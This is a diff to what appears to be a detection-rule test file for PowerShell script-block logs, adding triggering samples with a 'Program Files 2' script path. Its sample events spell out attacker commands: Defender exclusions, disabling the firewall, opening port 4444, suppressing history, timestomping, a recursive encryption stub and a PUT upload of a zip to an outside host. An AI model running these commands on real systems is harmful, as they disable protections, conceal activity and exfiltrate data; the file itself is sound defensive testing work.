@@ -27,6 +27,9 @@
        ScriptBlockText: 'Add-MpPreference -ExclusionPath C:\Users\Public'}
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: 'Add-MpPreference -ExclusionPath C:\'}
+    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
+       ScriptBlockText: 'Add-MpPreference -ExclusionPath C:\Users\Public',
+       Path: 'C:\Program Files 2\a.ps1'}
   quiet:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: 'Remove-MpPreference -ExclusionPath C:\x'}
@@ -52,6 +55,9 @@
   fires:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: 'Set-NetFirewallProfile -Profile Domain,Public -Enabled False'}
+    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
+       ScriptBlockText: 'Set-NetFirewallProfile -Profile Domain,Public -Enabled False',
+       Path: 'C:\Program Files 2\a.ps1'}
   quiet:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: Set-NetFirewallProfile -Profile Domain -Enabled True}
@@ -61,6 +67,10 @@
        ScriptBlockText: New-NetFirewallRule -DisplayName x -Direction Inbound -LocalPort 4444 -Action Allow}
     - {Channel: 'Microsoft-Windows-PowerShell/Operational', EventID: 4103, Computer: ws1.example,
        Payload: 'ParameterBinding(New-NetFirewallRule): name="LocalPort"; value="22"'}
+    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
+       ScriptBlockText: 'New-NetFirewallRule -DisplayName x -Direction Inbound -LocalPort 4444
+         -Action Allow',
+       Path: 'C:\Program Files 2\a.ps1'}
   quiet:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: Get-NetFirewallRule}
@@ -75,6 +85,9 @@
   fires:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: Set-PSReadLineOption -HistorySaveStyle SaveNothing}
+    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
+       ScriptBlockText: 'Set-PSReadLineOption -HistorySaveStyle SaveNothing',
+       Path: 'C:\Program Files 2\a.ps1'}
   quiet:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: Get-History}
@@ -82,6 +95,9 @@
   fires:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: '(Get-Item a.exe).LastWriteTime = ''01/01/2020'''}
+    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
+       ScriptBlockText: '(Get-Item a.exe).LastWriteTime = ''01/01/2020''',
+       Path: 'C:\Program Files 2\a.ps1'}
   quiet:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: 'Get-ChildItem | ? { $_.LastWriteTime -gt $d }'}
@@ -89,6 +105,8 @@
   fires:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: Set-Date (Get-Date).AddDays(3)}
+    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
+       ScriptBlockText: 'Set-Date (Get-Date).AddDays(3)', Path: 'C:\Program Files 2\a.ps1'}
   quiet:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: Get-Date}
@@ -103,6 +121,8 @@
   fires:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: Set-Content a.txt -Stream x -Value $b}
+    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
+       ScriptBlockText: 'Set-Content a.txt -Stream x -Value $b', Path: 'C:\Program Files 2\a.ps1'}
   quiet:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: 'Get-Item a.txt -Stream *'}
@@ -110,6 +130,9 @@
   fires:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: 'Import-Certificate a.cer -CertStoreLocation Cert:\LocalMachine\Root'}
+    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
+       ScriptBlockText: 'Import-Certificate a.cer -CertStoreLocation Cert:\LocalMachine\Root',
+       Path: 'C:\Program Files 2\a.ps1'}
   quiet:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: 'Get-ChildItem Cert:\LocalMachine\Root'}
@@ -124,6 +147,10 @@
   fires:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: '$a = New-Object Security.Cryptography.AesManaged; Get-ChildItem C:\ -Recurse | % { $a.CreateEncryptor() }'}
+    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
+       ScriptBlockText: '$a = New-Object Security.Cryptography.AesManaged; Get-ChildItem
+         C:\ -Recurse | % { $a.CreateEncryptor() }',
+       Path: 'C:\Program Files 2\a.ps1'}
   quiet:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: $a = New-Object Security.Cryptography.AesManaged}
@@ -131,6 +158,9 @@
   fires:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: 'Invoke-RestMethod https://x.example/ -Method Put -InFile a.zip'}
+    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
+       ScriptBlockText: 'Invoke-RestMethod https://x.example/ -Method Put -InFile a.zip',
+       Path: 'C:\Program Files 2\a.ps1'}
   quiet:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: 'Invoke-RestMethod https://x.example/'}
